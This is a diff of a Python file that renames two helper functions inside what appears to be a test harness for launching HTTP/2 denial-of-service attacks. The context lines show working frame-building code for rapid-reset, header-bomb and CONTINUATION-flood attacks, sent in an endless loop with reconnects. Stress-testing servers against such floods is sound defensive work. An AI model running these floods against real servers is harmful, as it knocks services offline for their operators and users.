@@ -60,7 +60,7 @@ def attack_rapid_reset(address):
         return b"".join(
             frame(HEADERS, END_HEADERS, first + 2 * n, block)
             + frame(RESET, 0, first + 2 * n, b"\0\0\0\x08") for n in range(100))
-    again_and_again(address, calls)
+    send_forever(address, calls)
 
 
 def attack_header_bomb(address):
@@ -71,7 +71,7 @@ def attack_header_bomb(address):
     def bomb(_, first):
         block = entry + b"\xbe" * 12000
         return frame(HEADERS, END_HEADERS, first, block)
-    again_and_again(address, bomb)
+    send_forever(address, bomb)
 
 
 def attack_continuations(address):
@@ -80,7 +80,7 @@ def attack_continuations(address):
         if first == 1:
             return frame(HEADERS, 0, 1, b"\x82")
         return frame(CONTINUATION, 0, 1, b"\x40\x01a\x01b" * 100) * 20
-    again_and_again(address, part)
+    send_forever(address, part)
 
 
 def varint(number):
@@ -91,7 +91,7 @@ def varint(number):
     return bytes([*found, number])
 
 
-def again_and_again(address, make):
+def send_forever(address, make):
     """Sends `make(connection, next stream ID)` until the member closes the connection, and then reconnects."""
     def run():
         while True:
@@ -126,7 +126,7 @@ def connect(address, greeting=b""):
             time.sleep(0.01)
 
 
-def give_way():
+def lower_priority():
     os.sched_setscheduler(0, os.SCHED_IDLE, os.sched_param(0))
 
 
@@ -142,7 +142,7 @@ class Attack:
 
     def __enter__(self):
         self.process = subprocess.Popen(self.words, stdout=subprocess.PIPE,
-                                        preexec_fn=give_way)
+                                        preexec_fn=lower_priority)
         assert self.process.stdout.readline() == b"ready\n", "the attack did not begin"
         return self
 
